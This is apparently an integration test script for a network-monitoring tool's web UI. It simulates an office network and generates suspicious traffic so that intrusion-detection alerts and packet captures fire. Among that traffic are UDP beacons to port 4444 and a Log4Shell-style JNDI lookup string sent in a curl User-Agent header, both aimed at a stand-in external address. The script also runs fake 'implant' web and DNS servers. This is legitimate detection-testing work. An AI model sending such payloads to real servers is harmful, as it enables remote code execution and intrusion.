#!/usr/bin/env bash
# trawlctl ui in Chromium, against the installation of 'dev/test browser': the office of the demo is mirrored to a tap, and
# an alert becomes a capture. Then an analyst goes from other alerts to a connection and its packets, mutes a false
# positive, and follows an intrusion from its notification.
# TRAWL_SCREENSHOTS=DIR keeps the pictures.
set -euo pipefail
PROGRAM=browser
for lib in common process packages tools office analyst; do
  # shellcheck disable=SC1090 # our own libraries
  . "$(dirname "${BASH_SOURCE[0]}")/../lib/$lib.sh"
done

NAMESPACE=trawl-system S=$(mktemp -d) TESTS=$DEV_DIR/tests/browser
TAP=office-mirror MIRROR_IFACE=span0 CABLE=${MIRROR_PEER}span
EGRESS=$DEV_DIR/../deploy/components/notifications/network.yaml
kube() { "$TRAWL_KUBECTL" --namespace $NAMESPACE "$@"; }

clean_up() {
  set +e
  kube delete capturepolicy/around-severe-alerts networktap/$TAP portmirror/lab-switch-span --ignore-not-found --timeout=60s
  kube delete capturejobs --field-selector spec.tapRef.name=$TAP --timeout=60s
  kube delete -f "$S/switch/secrets.json" --ignore-not-found
  kube delete serviceaccounts,rolebindings ui-admin ui-analyst ui-viewer ui-mirrors --ignore-not-found
  kube delete configmap office-rules --ignore-not-found
  stop_process office-suspect
  stop_process office-implant-web
  stop_process office-implant-dns
  if [ -e "$S/trawl.yaml" ]; then
    kube delete -f "$EGRESS"
    configure <"$S/trawl.yaml"
  fi
  office_down "$CABLE"
  ip link delete "$CABLE"
  rm -rf "$S"
} >/dev/null 2>&1
trap clean_up EXIT

# Outside the clone, once for each version of the lock file.
install_modules() {
  MODULES=$TOOL_CACHE/browser-$(sha256sum <"$TESTS/package-lock.json" | cut -c1-16)
  [ ! -e "$MODULES/complete" ] || return 0
  mkdir -p "$MODULES"
  cp "$TESTS"/package{,-lock}.json "$MODULES"
  npm --prefix "$MODULES" ci --ignore-scripts --no-audit --no-fund
  touch "$MODULES/complete"
}

start_office() {
  ip link add "$CABLE" type veth peer name $MIRROR_IFACE netns "$NODE_NETNS"
  ip -n "$NODE_NETNS" link set $MIRROR_IFACE up
  office_up "$CABLE"
  office_routeros "$CABLE" "$NODE_NETNS" "${TRAWLCTL%/*}/trawl-testbed"
  kube create -f "$S/switch/secrets.json"
  sed 's/sources: .*/sources: [ether1]/' "$DEV_DIR/../deploy/samples/portmirror.yaml" | kube apply -f -
  kube create configmap office-rules --from-file="$TESTS/office.rules"
  render_office_tap | kube patch --local -f - --type=merge -o json \
    -p '{"spec": {"maxSilence": "24h", "analyzers": {"suricata": {"configMap": {"name": "office-rules"}}}}}' | kube apply -f -
  kube annotate networktap/$TAP trawl.cloud/port-mirror=lab-switch-span
  kube wait portmirror/lab-switch-span --for=condition=MirrorConfigured --timeout=120s
  kube wait networktap/$TAP --for='jsonpath={.status.phase}=Active' --timeout=120s
  arm around-severe-alerts <"$DEV_DIR/analyzers/policy.yaml"
}

capture_upload() {
  local newest='jsonpath={.status.lastCaptureRef.name}'
  sleep 5
  head -c 262144 /dev/urandom >"$S/report.bin"
  office_transfer "$S/report.bin" 9000
  CAPTURE=$(kube wait capturepolicy/around-severe-alerts --for="$newest" --timeout=120s -o "$newest")
  "$TRAWLCTL" -n $NAMESPACE capture watch "$CAPTURE"
}

# The alerts of office.rules that start no capture, at uneven intervals. The two external addresses are the file server's.
start_suspect() {
  local address
  for address in 203.0.113.66 203.0.113.140; do in_office files ip addr add "$address/32" dev eth0; done
  in_office desk ip route add 203.0.113.0/24 dev eth0
  cat >"$S/suspect.sh" <<SCRIPT
knock() { socat -u /dev/null "TCP:\$1,connect-timeout=1"; }
for ((round = 0; ; round++)); do
  ((round % 5)) || socat -u - UDP-SENDTO:203.0.113.66:4444 <<<beacon
  ((round % 23)) || knock 203.0.113.140:445
  ((round % 40 > 9)) || knock $FILES:\$((22 + round % 2))
  ((RANDOM % 4)) || busybox nslookup -type=a home.dyndns.example $WEB
  sleep 2
done
SCRIPT
  office_program suspect desk bash "$S/suspect.sh"
}

# A severe alert with references whose flow is archived, and a connection that raises none.
exploit_and_transfer() {
  kube wait capturepolicy/around-severe-alerts --for=condition=FlowsArchived --timeout=120s
  # shellcheck disable=SC2016 # what the rule looks for
  in_office desk curl -fsS -m 5 -o /dev/null -A '${jndi:ldap://203.0.113.66/a}' "http://$WEB/"
  office_transfer "$S/report.bin" 8443
}

# configure: replaces trawl.yaml with standard input, for the operator.
configure() {
  kube patch configmap trawl-config --type=merge -p "$(jq -Rs '{data: {"trawl.yaml": .}}')"
  kube rollout restart deployment/trawl-operator
  kube rollout status deployment/trawl-operator --timeout=120s
}

# The servers of an intruder, a receiver for severe alerts, and a policy that is at its limit.
prepare_incident() {
  mkdir "$S/implant"
  office_program implant-web files busybox httpd -f -p 203.0.113.66:80 -h "$S/implant"
  office_program implant-dns files dnsmasq --keep-in-foreground --conf-file=/dev/null --pid-file= --user=root --no-resolv \
    --no-hosts --listen-address="$FILES" --bind-interfaces --address=/cdn-update.example/203.0.113.66
  # The Zeek of this installation is a stand-in, which logs only connections.
  kube patch networktap/$TAP --type=merge -p '{"spec": {"analyzers": {"suricata": {"extraLogs": ["dns", "http", "fileinfo"]}}}}'
  kube patch capturepolicy/around-severe-alerts --type=merge -p '{"spec": {"rateLimit": {"maxCapturesPerHour": 1}}}'
  kube apply -f "$EGRESS"
  kube get configmap trawl-config -o 'jsonpath={.data.trawl\.yaml}' >"$S/trawl.yaml"
  printf '\nnotifications: {receivers: [{name: hook, format: json, url: "http://%s:9093", topics: [alerts]}]}\n' "$NODE_IP" |
    cat "$S/trawl.yaml" - | configure
  kube wait configmap/trawl-severe-alerts --for=create --timeout=60s
}

run_tests() {
  WORK=$S CAPTURE=$CAPTURE DESK_NETNS=/run/netns/$(office_ns desk) NODE_PATH=$MODULES/node_modules \
    node --test --test-timeout=600000 --test-reporter=spec "$TESTS/$1"
}

install_modules
start_office
start_suspect
capture_upload
for role in admin analyst viewer; do user_kubeconfig "ui-$role" "trawl-$role" >"$S/$role.kubeconfig"; done
kube create rolebinding ui-mirrors --role=port-mirror-viewer --serviceaccount=$NAMESPACE:ui-analyst
status=0
run_tests pages.test.js || status=$?
# Only now, because the tests above count the captures of the policy.
exploit_and_transfer
run_tests search.test.js || status=$?
run_tests shift.test.js || status=$?
prepare_incident
run_tests incident.test.js
[ "$status" = 0 ]
